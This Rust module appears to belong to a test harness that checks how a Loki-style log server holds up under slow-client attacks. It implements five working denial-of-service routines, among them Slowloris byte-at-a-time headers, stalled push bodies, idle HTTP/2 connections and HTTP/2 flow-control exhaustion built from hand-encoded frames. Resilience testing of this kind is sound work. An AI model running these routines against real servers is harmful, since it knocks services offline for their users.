//! Slow-client attacks: idle or stalled connections that try to exhaust the server's connections or memory.

use std::io::{Read as _, Write as _};
use std::net::TcpStream;
use std::thread::sleep;
use std::time::{Duration, Instant};

use anyhow::{Context, Result};

use super::Attack;
use super::target::{ATTACKER, Target};

pub(super) const ATTACKS: &[Attack] = &[
    Attack { name: "connections-idle-http2", config: LOW_CONNECTION_LIMIT, run: idle_http2 },
    Attack { name: "connections-slow-headers", config: LOW_CONNECTION_LIMIT, run: slow_headers },
    Attack { name: "connections-stalled-bodies", config: LOW_CONNECTION_LIMIT, run: stalled_bodies },
    Attack { name: "connections-unread-bodies", config: "", run: unread_bodies },
    Attack { name: "connections-unread-responses", config: "", run: unread_responses },
];

/// The attacks that use this limit open 105 connections to exceed it.
const LOW_CONNECTION_LIMIT: &str = "
server: {http_listen_conn_limit: 100}
";

/// How long each attack is sustained.
const DURATION: Duration = Duration::from_secs(4);

/// The HTTP/2 connection preface, followed by an empty SETTINGS frame.
const HTTP2_PREFACE: &[u8] = b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n\0\0\0\x04\0\0\0\0\0";

/// Sends the HTTP/2 preface and then stays idle.
fn idle_http2(target: &Target) -> Result<()> {
    let _idle = open_connections(target, 105, HTTP2_PREFACE)?;
    sleep(DURATION);
    Ok(())
}

/// Slowloris: sends request headers one byte at a time and never finishes them.
fn slow_headers(target: &Target) -> Result<()> {
    let mut connections = open_connections(target, 105, b"GET /loki/api/v1/labels HTTP/1.1\r\nX-Long: ")?;
    let start = Instant::now();
    while start.elapsed() < DURATION {
        for connection in &mut connections {
            // Reconnect if the server has closed the connection.
            if connection.write_all(b"x").is_err() {
                *connection = target.connect()?;
            }
        }
        sleep(Duration::from_millis(100));
    }
    Ok(())
}

/// Starts pushes and never sends the rest of their bodies.
fn stalled_bodies(target: &Target) -> Result<()> {
    let headers = format!(
        "POST /loki/api/v1/push HTTP/1.1\r\nHost: localhost\r\nX-Scope-OrgID: {ATTACKER}\r\n\
         Content-Type: application/json\r\nContent-Length: 1000\r\n\r\n{{"
    );
    let _stalled = open_connections(target, 105, headers.as_bytes())?;
    sleep(DURATION);
    Ok(())
}

/// Fills the HTTP/2 flow-control windows with push bodies that the server has not read yet.
fn unread_bodies(target: &Target) -> Result<()> {
    let mut connections = open_connections(target, 60, HTTP2_PREFACE)?;
    for connection in &mut connections {
        // Read the server's SETTINGS frame.
        let _ = connection.read(&mut [0; 1024]);
        connection.set_write_timeout(Some(Duration::from_millis(100))).context("failed to set a timeout")?;
        for stream in 0..50 {
            // Streams that a client opens have odd IDs.
            let id = 2 * stream + 1;
            // One HEADERS frame (type 1, flag END_HEADERS) and four DATA frames (type 0). A write error means
            // that the server accepts no more data.
            let _ = connection.write_all(&frame(1, 4, id, &push_headers()));
            for _ in 0..4 {
                let _ = connection.write_all(&frame(0, 0, id, &[b' '; 16 << 10]));
            }
        }
    }
    sleep(DURATION);
    Ok(())
}

/// Requests large responses and never reads them.
fn unread_responses(target: &Target) -> Result<()> {
    let line = "x".repeat(200_000);
    for _ in 0..4 {
        target.push(&[line.as_str(); 10])?;
    }
    let request = format!(
        "GET /loki/api/v1/query_range?query=%7Bapp%3D%22x%22%7D&limit=10 HTTP/1.1\r\nHost: localhost\r\n\
         X-Scope-OrgID: {ATTACKER}\r\n\r\n"
    );
    let mut unread = Vec::new();
    for _ in 0..20 {
        unread.extend(open_connections(target, 8, request.as_bytes())?);
        sleep(DURATION / 20);
    }
    Ok(())
}

/// Opens `count` connections and sends `prefix` on each.
fn open_connections(target: &Target, count: usize, prefix: &[u8]) -> Result<Vec<TcpStream>> {
    (0..count)
        .map(|_| {
            let mut connection = target.connect()?;
            connection.write_all(prefix).context("failed to send")?;
            Ok(connection)
        })
        .collect()
}

/// Returns the HPACK-encoded headers of a push, without Huffman coding or the dynamic table.
fn push_headers() -> Vec<u8> {
    // `:method: POST` and `:scheme: http` from the static table.
    let mut headers = vec![0x83, 0x86];
    for (name, value) in [
        (":path", "/loki/api/v1/push"),
        (":authority", "localhost"),
        ("x-scope-orgid", ATTACKER),
        ("content-type", "application/json"),
        ("content-length", "10000000"),
    ] {
        let field = [&[0, name.len() as u8][..], name.as_bytes(), &[value.len() as u8], value.as_bytes()];
        headers.extend(field.concat());
    }
    headers
}

/// Encodes an HTTP/2 frame.
fn frame(kind: u8, flags: u8, stream: u32, payload: &[u8]) -> Vec<u8> {
    let length = (payload.len() as u32).to_be_bytes();
    [&length[1..], &[kind, flags], &stream.to_be_bytes(), payload].concat()
}
